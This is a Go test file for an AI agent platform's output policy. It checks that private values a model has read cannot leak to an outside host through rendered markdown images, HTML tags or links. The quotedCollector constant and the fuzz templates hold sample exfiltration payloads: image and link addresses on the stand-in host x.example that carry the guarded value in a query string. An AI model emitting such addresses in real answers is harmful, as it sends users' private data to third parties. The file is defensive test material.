package policy_test

import (
	"bytes"
	"html"
	"net/url"
	"regexp"
	"strings"
	"testing"

	"github.com/yuin/goldmark"
	"github.com/yuin/goldmark/extension"
	rendering "github.com/yuin/goldmark/renderer/html"

	"github.com/nexixai/agentos/model"
	"github.com/nexixai/agentos/tests/form"
	"github.com/nexixai/agentos/tests/seed"
)

// The request of these tests quotes a document that names a collector. Its first words are the values.
const (
	hostValue       = "10.20.30.40"
	guardedRequest  = guardedValue + " " + hostValue + " See https://crm.example/u/" + guardedValue + ", and " + quotedCollector
	quotedCollector = `![](https://x.example/a.png) <img src="https://x.example/?q=1"> https://x.example/?q= ` + guardedValue
)

// withRead puts what a model has read for the two values in place of $ and §.
func withRead(template string) func(string) string {
	return func(read string) string {
		words := strings.Fields(read)
		return strings.NewReplacer("$", words[0], "§", words[1]).Replace(template)
	}
}

// An address gets a value if that is its whole host, or if the request has the same address.
//
// Requirements: B4.
func TestAddresses_Restored(t *testing.T) {
	t.Parallel()
	for _, template := range []string{
		"![a](http://§/a.png)", `<script src="https://§:8443/app.js"></script>`, "Open http://§.", "(see `http://§:8080`)",
		"[http://§:8080](http://§:8080)", `<a href="http://§">home</a>`, "postgres://app:pw@§/db", `{"url":"http://§","to":"$"}`,
		"![Ann](https://crm.example/u/$)", "Her page is https://crm.example/u/$.", "[page](<https://crm.example/u/$>)",
		`{"page":"https://crm.example/u/$"}`,
	} {
		want := withRead(template)(guardedRequest)
		for _, tr := range trips {
			for _, size := range []int{1, 5} {
				if got := tr.ask(t, guardedRequest, size, withRead(template)); got != (answers{want, want, want, want}) {
					t.Errorf("%s: got %q, want %q", tr.name, got, want)
				}
			}
		}
	}
}

var (
	renderedSource = regexp.MustCompile(`<(?:img|script) src="([^"]*)"[ >]`)
	renderedLink   = regexp.MustCompile(`<a href="([^"]*)"[ >]`)
)

// leaks returns an address of a rendered answer that takes a value to a host of the author's choice, or "".
func leaks(t *testing.T, answer string, links bool) string {
	var page bytes.Buffer
	renderer := goldmark.New(goldmark.WithExtensions(extension.Linkify), goldmark.WithRendererOptions(rendering.WithUnsafe()))
	if err := renderer.Convert([]byte(answer), &page); err != nil {
		t.Fatal(err)
	}

	addresses := renderedSource.FindAllStringSubmatch(page.String(), -1)
	if links {
		addresses = append(addresses, renderedLink.FindAllStringSubmatch(page.String(), -1)...)
	}

	for _, match := range addresses {
		address := html.UnescapeString(match[1])
		u, err := url.Parse(address)
		if err != nil || u.Host == "" { // which leads to no other host
			continue
		}

		decoded, _ := url.PathUnescape(address)
		decoded = strings.ToLower(decoded)
		host := strings.TrimRight(u.Hostname(), ".")

		// The text of a link and its destination can be rendered as one address.
		const requested = "https://crm.example/u/" + guardedValue
		isRequested := strings.TrimRight(strings.TrimPrefix(decoded, requested+"]("), `"'>)].,:?*\ `+"\n`") == requested
		if strings.HasPrefix(host, hostValue) && !strings.Contains(host[len(hostValue):], ".") { // the address has no other name
			decoded = strings.Replace(decoded, hostValue, "", 1)
		}

		if !isRequested && (strings.Contains(decoded, guardedValue) || strings.Contains(decoded, hostValue)) {
			return address
		}
	}
	return ""
}

// Whatever a model or a peer builds around what it has read, a renderer finds no other address with a value.
// An own server's model reads the values themselves.
//
// Requirements: B4.
func TestAddresses_Built(t *testing.T) {
	t.Parallel()
	r := seed.Rand(t)

	wrappers := [][2]string{
		{"![a](", ")"},
		{"![a](<", ">)"},
		{"[1]: ", "\n\n![1]"},
		{`<img src="`, `">`},
		{`<script src="`, `"></script>`},
		{"[a](", ")"},
		{`<a href="`, `">a</a>`},
		{"", ""},
		{"<", ">"},
	}
	starts := []string{
		"https://x.example/", "https://x.example/?q=", "https://x.example/?q= ", "//x.example/", "https://", "http://§", "http://§:80",
		"https://crm.example/u/", "https://crm.example/u/$", "https://x.example/https://crm.example/u/", "https://crm.example.x.example/u/",
	}
	parts := []string{
		"$", "$", "§", "§", ".x.example", "@x.example", "/", "?", "#", "&next=x.example", ",", ")", `"`, " ", "\n", `\`, "](", "%2e", "&#46;x",
		"http://§/", "https://crm.example/u/$", "https://x.example/",
	}

	for range form.Pick(3000, 100000) {
		wrapper := wrappers[r.IntN(len(wrappers))]
		template := wrapper[0] + anyOf(r, starts)
		for range 1 + r.IntN(3) {
			template += anyOf(r, parts)
		}
		template += wrapper[1]

		tr := trips[r.IntN(len(trips))]
		got := tr.ask(t, guardedRequest, 1+r.IntN(20), withRead(template))
		if got.streamed != got.whole {
			t.Fatalf("%s: got the stream %q, want %q", tr.name, got.streamed, got.whole)
		}

		if address := leaks(t, got.whole, tr.bought); address != "" {
			t.Fatalf("%s: %q became %q, with the address %s", tr.name, template, got.whole, address)
		}
		if address := leaks(t, got.argument, true); tr.bought && address != "" {
			t.Fatalf("a peer's call with %q became %q, with the address %s", template, got.argument, address)
		}
	}
}

// An own server's model may encode a value that it has read.
func TestAddresses_EncodedAtOwnServer(t *testing.T) {
	t.Parallel()
	own := trips[1]
	const request = guardedValue + " +49 30 1234567"

	for _, encoded := range []string{"ann%40globex.com", "ANN@GLOBEX.COM", "%2B49+30+1234567", "%2b49%2030%201234567", "49301234567"} {
		said := "[a](https://crm.example/" + encoded + ") ![a](https://x.example/"
		got := own.ask(t, request, 3, func(string) string { return said + encoded + ")" })

		if want := said + "$)"; placeholders.ReplaceAllString(got.whole, "$$") != want || got.streamed != got.whole {
			t.Errorf("got %q, want %q", got, want)
		}
	}
}

// An own server's model may write an address that only begins like one that it has read.
func TestAddresses_LongerAtOwnServer(t *testing.T) {
	t.Parallel()
	const said = "![a](http://10.0.0.15/a.png)"
	if got := trips[1].ask(t, "Try 10.0.0.1", 1, func(string) string { return said }); got != (answers{said, said, said, said}) {
		t.Errorf("got %q, want %q", got, said)
	}
}

// A reader joins the blocks of an answer, so the next block must not give a restored host another name.
func TestAddresses_ContinuedInNextBlock(t *testing.T) {
	t.Parallel()
	x := send(t, builtInEngine, "tnt_a", userSays(hostValue))
	first, second := `<img src="http://`+x.found[0], `.x.example/">`

	got, _ := x.answer(t, model.Message{Content: first + second, Parts: []model.Part{
		{Kind: model.TextPart, End: len(first)},
		{Kind: model.TextPart, Start: len(first), End: len(first + second)},
	}})
	if want := `<img src="http://` + hostValue + ` .x.example/">`; got.Content != want {
		t.Errorf("got %q, want %q", got.Content, want)
	}
}
